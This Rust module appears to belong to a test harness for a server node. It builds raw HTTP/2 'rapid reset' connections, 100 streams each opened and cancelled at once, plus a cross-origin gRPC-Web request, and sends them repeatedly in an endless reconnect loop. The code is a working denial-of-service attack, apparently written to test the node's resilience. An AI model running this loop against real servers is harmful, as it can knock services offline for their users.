//! Attacks that no HTTP/2 library makes for its user: bytes on short connections.

use std::{io, net::SocketAddr, time::Duration};

use tokio::{
    io::{AsyncWriteExt as _, copy, sink},
    net::TcpStream,
    time::{sleep, timeout},
};

/// How long to wait for the node to close a connection.
const CLOSE_WAIT: Duration = Duration::from_millis(50);
/// Pause between two connections, so that the machine does not run out of ports.
const PAUSE: Duration = Duration::from_millis(5);

/// Types and flags of frames (RFC 9113, section 6), and what a client says before the first.
pub(crate) const HEADERS: u8 = 1;
const RST_STREAM: u8 = 3;
pub(crate) const SETTINGS: u8 = 4;
pub(crate) const END_HEADERS: u8 = 4;
pub(crate) const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";

/// Appends a frame to `bytes`.
pub(crate) fn frame(bytes: &mut Vec<u8>, (kind, flags): (u8, u8), stream: u32, payload: &[u8]) {
    bytes.extend(&(payload.len() as u32).to_be_bytes()[1..]);
    bytes.extend([kind, flags]);
    bytes.extend(stream.to_be_bytes());
    bytes.extend(payload);
}

/// A connection that opens 100 streams and resets each at once.
pub(super) fn resets() -> Vec<u8> {
    const CANCEL: u32 = 8;
    /// `POST`, `http` and `/` in the static table of HPACK.
    const POST: [u8; 3] = [0x83, 0x86, 0x84];

    let mut bytes = PREFACE.to_vec();
    frame(&mut bytes, (SETTINGS, 0), 0, &[]);
    for stream in (1..200).step_by(2) {
        frame(&mut bytes, (HEADERS, END_HEADERS), stream, &POST);
        frame(&mut bytes, (RST_STREAM, 0), stream, &CANCEL.to_be_bytes());
    }
    bytes
}

/// A gRPC-Web call as a browser sends it for a page of another origin.
pub(super) fn foreign_call(path: &str, body: &[u8]) -> Vec<u8> {
    let head = format!(
        "POST {path} HTTP/1.1\r\nhost: localhost\r\norigin: http://foreign.example\r\nconnection: close\r\n\
         content-type: application/grpc-web+proto\r\ncontent-length: {}\r\n\r\n",
        body.len()
    );
    [head.as_bytes(), body].concat()
}

/// Sends `bytes` on one connection after the other, until it is dropped.
pub(super) async fn repeat(address: SocketAddr, bytes: Vec<u8>) {
    loop {
        // The node may end a connection as it likes.
        let _ = send(address, &bytes).await;
        sleep(PAUSE).await;
    }
}

async fn send(address: SocketAddr, bytes: &[u8]) -> io::Result<u64> {
    let mut stream = TcpStream::connect(address).await?;
    stream.write_all(bytes).await?;
    timeout(CLOSE_WAIT, copy(&mut stream, &mut sink())).await?
}
